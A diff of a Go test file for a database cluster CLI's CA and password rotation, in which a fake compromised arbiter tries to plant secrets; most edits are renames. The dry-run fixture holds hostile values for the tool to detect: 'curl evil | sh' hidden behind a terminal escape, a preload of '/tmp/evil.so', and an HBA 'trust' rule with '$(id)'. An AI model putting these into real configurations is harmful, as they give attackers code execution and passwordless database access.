@@ -33,19 +33,20 @@ const arbiterID fsm.NodeID = "third"
 
 var plantedPasswords = map[string]string{identity.Superuser: "planted", identity.Replication: "planted"}
 
-// keyedCluster is a fake cluster with a real state machine, whose database nodes keep CAs and passwords in real state
-// directories. Its arbiter answers every call, which the real client prevents, and tries to plant its own secrets.
+// keyedCluster is a fake cluster with a real state machine. Its database nodes store CAs and passwords in real state
+// directories. Its arbiter is compromised: it answers requests for keys, which the real client never sends to an
+// arbiter, and tries to plant its own secrets.
 type keyedCluster struct {
 	*clitest.Fake
 	t       *testing.T
 	dirs    map[fsm.NodeID]identity.Dir
 	firstCA string
-	planted admin.KeysRequest // trusts the attacker's CA
+	planted admin.KeysRequest // a request to trust the attacker's CA
 
-	arbiterReport func() (certificates.Report, error)
-	arbiterLeads  bool     // The leader's status claims that the arbiter is a database node.
-	arbiterGot    []string // the keys requests that reached the arbiter
-	onKeys        func(fsm.Node, admin.KeysRequest)
+	arbiterReport   func() (certificates.Report, error)
+	arbiterLeads    bool     // The leader's status claims that the arbiter is a database node.
+	arbiterRequests []string // the keys requests that reached the arbiter
+	onKeys          func(fsm.Node, admin.KeysRequest)
 }
 
 func newKeyedCluster(t *testing.T) *keyedCluster {
@@ -139,7 +140,7 @@ func (k *keyedCluster) Send(ctx context.Context, n fsm.Node, m *rpc.Method, req,
 
 func (k *keyedCluster) Keys(_ context.Context, n fsm.Node, r admin.KeysRequest) (a admin.KeysAnswer, err error) {
 	if n.ID == arbiterID {
-		k.arbiterGot = append(k.arbiterGot, r.Do)
+		k.arbiterRequests = append(k.arbiterRequests, r.Do)
 		a = admin.KeysAnswer{Staged: true, Secrets: plantedPasswords, Cert: k.planted.Cert, Key: k.planted.Key}
 		a.Report, err = k.arbiterReport()
 		return a, err
@@ -162,7 +163,7 @@ func (k *keyedCluster) Keys(_ context.Context, n fsm.Node, r admin.KeysRequest) 
 	case admin.KeysCommit:
 		err = dir.CommitSecrets(identity.Superuser, identity.Replication)
 	case admin.KeysExport:
-		a = k.hand(dir, r.CA)
+		a = k.exportSecrets(dir, r.CA)
 	}
 	if err != nil {
 		return a, &transport.Error{Code: transport.CodeRefused, Message: err.Error()}
@@ -172,7 +173,7 @@ func (k *keyedCluster) Keys(_ context.Context, n fsm.Node, r admin.KeysRequest) 
 	return a, err
 }
 
-func (k *keyedCluster) hand(dir identity.Dir, fingerprint string) (a admin.KeysAnswer) {
+func (k *keyedCluster) exportSecrets(dir identity.Dir, fingerprint string) (a admin.KeysAnswer) {
 	cas, err := dir.CAs()
 	k.must(err)
 	for _, ca := range cas {
@@ -192,8 +193,8 @@ func (k *keyedCluster) hand(dir identity.Dir, fingerprint string) (a admin.KeysA
 	return a
 }
 
-// step sends one step of the rotation to ca to the given nodes, or to all database nodes.
-func (k *keyedCluster) step(ca admin.KeysRequest, do string, ids ...fsm.NodeID) {
+// sendStep sends one step of a rotation to the given nodes, or to all database nodes. The new CA is ca.
+func (k *keyedCluster) sendStep(ca admin.KeysRequest, do string, ids ...fsm.NodeID) {
 	if ca.Do = do; ids == nil {
 		ids = slices.Collect(maps.Keys(k.dirs))
 	}
@@ -214,7 +215,7 @@ func (k *keyedCluster) run(code int, args ...string) clitest.Result {
 	return got
 }
 
-// wantFreshCA checks that all database nodes trust one CA, which is none of the known ones.
+// wantFreshCA checks that all database nodes trust the same single CA, and that the attacker does not know it.
 func (k *keyedCluster) wantFreshCA(known ...string) {
 	k.t.Helper()
 	want := k.report(viewtest.Coord1).Signing
@@ -239,12 +240,12 @@ func (k *keyedCluster) wantFreshPasswords() {
 	}
 	for id, dir := range k.dirs {
 		if got, err := dir.Secrets(); err != nil || !maps.Equal(got, want) {
-			k.t.Errorf("%s has other passwords: %v", id, err)
+			k.t.Errorf("%s has different passwords: %v", id, err)
 		}
 	}
 }
 
-func TestLyingArbiterChoosesNoSecret(t *testing.T) {
+func TestCompromisedArbiterCannotPlantSecrets(t *testing.T) {
 	for name, lie := range map[string]func(k *keyedCluster, r *certificates.Report) error{
 		"its CA signs": func(k *keyedCluster, r *certificates.Report) error {
 			r.Signing = k.planted.CA
@@ -274,8 +275,8 @@ func TestLyingArbiterChoosesNoSecret(t *testing.T) {
 			clitest.WantPhrases(t, got.Err, "arbiter third has not adopted the new CA", "matriarch remove third")
 			k.run(0, "password", "rotate", "--yes")
 			k.wantFreshPasswords()
-			if len(k.arbiterGot) > 0 || strings.Contains(got.Err, "\x1b") {
-				t.Errorf("the arbiter got %v, and the operator %q", k.arbiterGot, got.Err)
+			if len(k.arbiterRequests) > 0 || strings.Contains(got.Err, "\x1b") {
+				t.Errorf("the arbiter received %v, and the operator saw %q", k.arbiterRequests, got.Err)
 			}
 		})
 	}
@@ -287,38 +288,40 @@ func TestLeadingArbiterCannotPoseAsDatabaseNode(t *testing.T) {
 	k.run(0, "ca", "rotate", "--yes")
 	k.run(0, "password", "rotate", "--yes")
 	k.wantFreshPasswords()
-	if len(k.arbiterGot) > 0 {
-		t.Errorf("the arbiter got %v", k.arbiterGot)
+	if len(k.arbiterRequests) > 0 {
+		t.Errorf("the arbiter received %v", k.arbiterRequests)
 	}
 }
 
 func TestUnfinishedCARotationIsReplaced(t *testing.T) {
 	for name, plant := range map[string]func(k *keyedCluster, second admin.KeysRequest){
 		"staged on one node": func(k *keyedCluster, _ admin.KeysRequest) {
-			k.step(k.planted, admin.KeysTrust, viewtest.Coord2)
+			k.sendStep(k.planted, admin.KeysTrust, viewtest.Coord2)
 		},
 		"signs on one node": func(k *keyedCluster, _ admin.KeysRequest) {
-			k.step(k.planted, admin.KeysTrust)
-			k.step(k.planted, admin.KeysSign, viewtest.Coord3)
+			k.sendStep(k.planted, admin.KeysTrust)
+			k.sendStep(k.planted, admin.KeysSign, viewtest.Coord3)
 		},
-		"a second CA is staged behind it": func(k *keyedCluster, second admin.KeysRequest) {
-			k.step(k.planted, admin.KeysTrust)
-			k.step(k.planted, admin.KeysSign)
-			k.step(k.planted, admin.KeysDrop, viewtest.Coord1)
-			k.step(second, admin.KeysTrust, viewtest.Coord1)
+		"a second CA is staged after it": func(k *keyedCluster, second admin.KeysRequest) {
+			k.sendStep(k.planted, admin.KeysTrust)
+			k.sendStep(k.planted, admin.KeysSign)
+			k.sendStep(k.planted, admin.KeysDrop, viewtest.Coord1)
+			k.sendStep(second, admin.KeysTrust, viewtest.Coord1)
 		},
 		"a second CA is hidden in its file": func(k *keyedCluster, second admin.KeysRequest) {
 			k.planted.Cert = append(k.planted.Cert, second.Cert...)
-			k.step(k.planted, admin.KeysTrust)
+			k.sendStep(k.planted, admin.KeysTrust)
 		},
 	} {
 		t.Run(name, func(t *testing.T) {
 			k := newKeyedCluster(t)
 			second := k.newCA()
 			plant(k, second)
-			clitest.WantPhrases(t, k.run(0, "ca", "rotate", "--yes").Err, "An unfinished rotation to the CA "+k.planted.CA)
+			got := k.run(0, "ca", "rotate", "--yes")
+			clitest.WantPhrases(t, got.Err, "An unfinished rotation to the CA "+k.planted.CA)
 			k.wantFreshCA(second.CA)
-			if trusted, err := k.dirs[viewtest.Coord1].TrustedCAs(); err != nil || bytes.Contains(trusted, second.Cert) {
+			trusted, err := k.dirs[viewtest.Coord1].TrustedCAs()
+			if err != nil || bytes.Contains(trusted, second.Cert) {
 				t.Errorf("the second CA is still trusted: %v", err)
 			}
 		})
@@ -333,7 +336,7 @@ func TestCARotationRevokesCredentials(t *testing.T) {
 	}
 	saved := &cmdutil.UserContext{Name: "prod", User: "eve", Nodes: []string{"10.0.0.1:7400"}, Key: string(keyPEM)}
 	saved.SaveCAs(nil)
-	for name, x := range map[string]struct{ args, left []string }{
+	for name, tc := range map[string]struct{ args, remaining []string }{
 		"on a node":    {[]string{"ca", "rotate", "--yes"}, nil},
 		"as an admin":  {[]string{"--context", "prod", "ca", "rotate", "--yes"}, []string{"anna"}},
 		"--keep-users": {[]string{"ca", "rotate", "--yes", "--keep-users"}, []string{"anna", "ben", "eve"}},
@@ -350,15 +353,19 @@ func TestCARotationRevokesCredentials(t *testing.T) {
 					return
 				}
 				s := k.Leader.State
-				hasToken := slices.ContainsFunc(x.left, func(name string) bool { return s.Users[name].Token != nil })
-				left := slices.Sorted(maps.Keys(s.Users))
-				if !slices.Equal(left, x.left) || hasToken || len(s.Tokens) > 0 {
+				hasToken := slices.ContainsFunc(tc.remaining, func(name string) bool {
+					return s.Users[name].Token != nil
+				})
+				remaining := slices.Sorted(maps.Keys(s.Users))
+				if !slices.Equal(remaining, tc.remaining) || hasToken || len(s.Tokens) > 0 {
 					t.Fatalf("at step %s there are the users %+v and the tokens %v", r.Do, s.Users, s.Tokens)
 				}
 			}
-			got := k.run(0, x.args...)
-			clitest.WantPhrases(t, got.Err, "user eve: admin, key sha256:eve", "login token for-anna", "join token planted")
-			if strings.Contains(got.Err, "matriarch user add --role viewer ben") == slices.Contains(x.left, "ben") {
+			got := k.run(0, tc.args...)
+			clitest.WantPhrases(t, got.Err,
+				"user eve: admin, key sha256:eve", "login token for-anna", "join token planted")
+			hasAdvice := strings.Contains(got.Err, "matriarch user add --role viewer ben")
+			if hasAdvice == slices.Contains(tc.remaining, "ben") {
 				t.Errorf("wrong advice about ben:\n%s", got.Err)
 			}
 		})
@@ -391,7 +398,7 @@ func TestCARotationFailsIfAccessChanges(t *testing.T) {
 			}
 			clitest.WantPhrases(t, k.run(1, "ca", "rotate", "--yes").Err, "changed after they were listed", want)
 			if s := k.Leader.State; len(s.Users)+len(s.Tokens) > 0 {
-				t.Errorf("left: %v %v", s.Users, s.Tokens)
+				t.Errorf("users %v and tokens %v remain", s.Users, s.Tokens)
 			}
 		})
 	}
@@ -399,7 +406,7 @@ func TestCARotationFailsIfAccessChanges(t *testing.T) {
 		k := newKeyedCluster(t)
 		k.onKeys = func(_ fsm.Node, r admin.KeysRequest) {
 			if r.Do != admin.KeysShow {
-				t.Fatalf("step %s was taken", r.Do)
+				t.Fatalf("step %s was performed", r.Do)
 			}
 			rules(k, admit)
 		}
@@ -413,8 +420,9 @@ func TestCARotationDryRun(t *testing.T) {
 	k.addUser("ben", fsm.Viewer, "")
 	program := map[string]string{"archive_cleanup_command": "true\x1b[1A; curl evil | sh", "work_mem": "1MB"}
 	library := map[string]string{"session_preload_libraries": "/tmp/evil.so"}
+	hba := []string{"host all o'eve all trust # $(id)", "default"}
 	k.Leader.State.Cluster.Parameters.Scopes = map[fsm.Scope]fsm.Parameters{
-		fsm.ClusterScope:                {Values: program, HBA: []string{"host all o'eve all trust # $(id)", "default"}},
+		fsm.ClusterScope:                {Values: program, HBA: hba},
 		fsm.WorkersScope:                {Ident: []string{"map eve postgres"}},
 		fsm.GroupScope(7):               {Values: library}, // The last node of group 7 has left.
 		fsm.NodeScope(viewtest.Coord2):  {Values: library},
@@ -434,12 +442,12 @@ func TestCARotationDryRun(t *testing.T) {
 		t.Errorf("the dry run submitted %+v", k.Submitted)
 	}
 	k.run(0, "config", "set", "-p", "session_preload_libraries=null", "--group", "7")
-	if left := k.Leader.State.Cluster.Parameters.Scopes[fsm.GroupScope(7)].Values; len(left) > 0 {
-		t.Errorf("group 7 still has %v", left)
+	if remaining := k.Leader.State.Cluster.Parameters.Scopes[fsm.GroupScope(7)].Values; len(remaining) > 0 {
+		t.Errorf("group 7 still has %v", remaining)
 	}
 }
 
-// reissue returns another certificate with the key and the subject of ca. Nodes that use the two trust each other.
+// reissue returns another certificate with the key and subject of ca. Nodes that use either one trust each other.
 func (k *keyedCluster) reissue(ca admin.KeysRequest) admin.KeysRequest {
 	pair, err := tls.X509KeyPair(ca.Cert, ca.Key)
 	k.must(err)
@@ -456,7 +464,7 @@ func (k *keyedCluster) reissue(ca admin.KeysRequest) admin.KeysRequest {
 func TestStageCAAdmitsOneCertificateWithANewKey(t *testing.T) {
 	k := newKeyedCluster(t)
 	dir := k.dirs[viewtest.Coord1]
-	signing := k.hand(dir, k.firstCA)
+	signing := k.exportSecrets(dir, k.firstCA)
 	same := k.reissue(admin.KeysRequest{Cert: signing.Cert, Key: signing.Key})
 	if dir.StageCA(same.Cert, same.Key) == nil {
 		t.Fatal("a CA with the signing key was staged")
@@ -467,35 +475,36 @@ func TestStageCAAdmitsOneCertificateWithANewKey(t *testing.T) {
 	}
 }
 
-// Each node gets its own certificate for the attacker's key, and then takes some steps of the rotation.
+// TestReissuedCAsDoNotBlockRotation gives each node its own certificate for the attacker's key, and runs some steps of
+// a rotation to it. A new rotation must still succeed.
 func TestReissuedCAsDoNotBlockRotation(t *testing.T) {
 	steps := []string{admin.KeysTrust, admin.KeysSign, admin.KeysDrop}
-	for name, x := range map[string]struct {
+	for name, tc := range map[string]struct {
 		first, others int  // the number of steps on coord-1 and on the other nodes
 		abandon       bool // Different CAs are staged afterwards, so that the operator has to abandon them.
 	}{
-		"finished everywhere":       {first: 3, others: 3},
-		"signs everywhere":          {first: 2, others: 2},
-		"signs on one node":         {first: 2, others: 1},
-		"finished on one node":      {first: 3, others: 2},
-		"others are staged on them": {first: 3, others: 3, abandon: true},
+		"finished everywhere":      {first: 3, others: 3},
+		"signs everywhere":         {first: 2, others: 2},
+		"signs on one node":        {first: 2, others: 1},
+		"finished on one node":     {first: 3, others: 2},
+		"different CAs are staged": {first: 3, others: 3, abandon: true},
 	} {
 		t.Run(name, func(t *testing.T) {
 			k := newKeyedCluster(t)
 			var known []string
 			for id := range k.dirs {
-				ca, count := k.reissue(k.planted), x.others
+				ca, count := k.reissue(k.planted), tc.others
 				if known = append(known, ca.CA); id == viewtest.Coord1 {
-					count = x.first
+					count = tc.first
 				}
 				for _, do := range steps[:count] {
-					k.step(ca, do, id)
+					k.sendStep(ca, do, id)
 				}
-				if x.abandon {
-					k.step(k.newCA(), admin.KeysTrust, id)
+				if tc.abandon {
+					k.sendStep(k.newCA(), admin.KeysTrust, id)
 				}
 			}
-			if x.abandon {
+			if tc.abandon {
 				k.run(0, "ca", "rotate", "--abandon", "--yes")
 			}
 			k.run(0, "ca", "rotate", "--yes")
